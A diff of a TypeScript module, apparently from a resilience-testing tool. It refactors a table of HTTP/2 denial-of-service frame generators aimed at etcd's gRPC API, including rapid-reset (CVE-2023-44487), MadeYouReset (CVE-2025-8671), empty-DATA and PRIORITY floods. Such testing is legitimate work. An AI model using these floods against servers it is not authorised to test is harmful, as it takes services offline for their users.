@@ -26,7 +26,6 @@ const STREAMS_BEFORE = 10_000;
 const blocks = new Map<string, Buffer>();
 
 export interface Flood {
-  readonly what: string;
   /** The frames of one step. `streamId` rises with every step. */
   readonly step: (streamId: number) => readonly Buffer[];
   /** Streams that are open before the attack begins. */
@@ -34,39 +33,40 @@ export interface Flood {
 }
 
 export const FLOODS = {
+  // Calls reset after their headers (CVE-2023-44487).
   'reset-head': {
-    what: 'calls reset after their headers (CVE-2023-44487)',
     step: (id) => [head(id, '/etcdserverpb.KV/Range'), frame(FRAME.rstStream, 0, id, CANCEL)],
   },
+  // Reads reset after their message.
   'reset-range': {
-    what: 'reads reset after their message',
     step: (id) => cancelled(id, 'KV/Range', RANGE_OF_A),
   },
-  'reset-put': { what: 'puts reset after their message', step: (id) => cancelled(id, 'KV/Put', PUT_OF_A) },
+  // Puts reset after their message.
+  'reset-put': { step: (id) => cancelled(id, 'KV/Put', PUT_OF_A) },
+  // Watches reset after their message.
   'reset-watch': {
-    what: 'watches reset after their message',
     step: (id) => cancelled(id, 'Watch/Watch', WATCH_OF_A),
   },
+  // Calls that the server must reset (CVE-2025-8671).
   'made-you-reset': {
-    what: 'calls that the server must reset (CVE-2025-8671)',
     step: (id) => [head(id, '/etcdserverpb.KV/Range'), frame(FRAME.windowUpdate, 0, id, Buffer.alloc(4))],
   },
+  // Settings that change the windows of all open streams.
   settings: {
-    what: `settings that change the windows of ${STREAMS_BEFORE} streams`,
     step: (id) => [settings(SETTING.initialWindowSize, 1000 + (id % 4))],
     streamsBefore: STREAMS_BEFORE,
   },
+  // Empty DATA (CVE-2019-9518).
   'empty-data': {
-    what: 'empty DATA (CVE-2019-9518)',
     step: () => [frame(FRAME.data, 0, 1, Buffer.alloc(0))],
     streamsBefore: 1,
   },
+  // WINDOW_UPDATE by one byte.
   'small-windows': {
-    what: 'WINDOW_UPDATE by one byte',
     step: () => [frame(FRAME.windowUpdate, 0, 0, Buffer.from([0, 0, 0, 1]))],
   },
+  // PRIORITY (CVE-2019-9513).
   priority: {
-    what: 'PRIORITY (CVE-2019-9513)',
     step: (id) => [frame(FRAME.priority, 0, id, Buffer.alloc(5))],
   },
 } as const satisfies Readonly<Record<string, Flood>>;
